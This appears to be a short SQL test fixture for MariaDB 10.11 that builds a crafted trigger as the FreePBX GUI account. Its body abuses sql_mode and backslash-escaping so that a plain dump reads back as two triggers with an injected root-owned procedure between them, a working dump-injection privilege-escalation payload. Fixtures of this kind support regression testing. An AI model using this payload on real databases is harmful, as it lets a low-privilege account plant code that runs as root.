-- The GUI's account runs it. It makes one trigger, which a plain dump shows as two, with a procedure of root's between them.
-- forged-by-0.4.0.sql is what that release has saved of it, with MariaDB 10.11.
create table forging (a int);
set @trigger = concat(
    'set statement sql_mode = '''' for create trigger first before insert on forging for each row set @a = ''a\\'', @b = '' */;;\n',
    'CREATE DEFINER=`root`@`localhost` PROCEDURE `marker`() DO 1 ;;\n',
    '/*!50003 CREATE*/ /*!50017 DEFINER=`freepbxuser`@`localhost`*/ /*!50003 trigger second before insert on forging for each row set @a = 1 # ''');
set sql_mode = 'NO_BACKSLASH_ESCAPES';
execute immediate @trigger;
